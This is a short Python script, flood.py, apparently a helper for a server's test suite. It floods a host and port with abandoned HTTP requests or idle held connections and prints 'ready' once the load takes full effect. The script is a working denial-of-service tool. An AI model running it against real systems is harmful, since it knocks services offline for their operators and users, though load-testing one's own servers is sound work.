"""Misuses a TCP port until standard input is closed: flood.py HOST PORT [PATH...].

With paths, it requests each in turn and leaves without reading. Otherwise it keeps idle connections
open. It prints a line once the attack is in full effect. Only the standard library is available.
"""

import select
import socket
import sys
from collections import deque
from itertools import count

ABANDONED_REQUESTS = 3000
IDLE_CONNECTIONS = 20


def main(host: str, port: str, *paths: str) -> None:
    held: deque[socket.socket] = deque()
    for number in count():
        if select.select([sys.stdin], [], [], 0.003 if paths else 0.2)[0]:
            return
        held.append(sock := socket.socket())
        sock.settimeout(30 if paths else 0)
        sock.connect_ex((host, int(port)))
        if paths:
            sock.sendall(f"GET {paths[number % len(paths)]} HTTP/1.1\r\n\r\n".encode())
        if len(held) > (50 if paths else 500):
            held.popleft().close()
        if number == (ABANDONED_REQUESTS if paths else IDLE_CONNECTIONS):
            print("ready", flush=True)  # noqa: T201 - read by the test


if __name__ == "__main__":
    main(*sys.argv[1:])
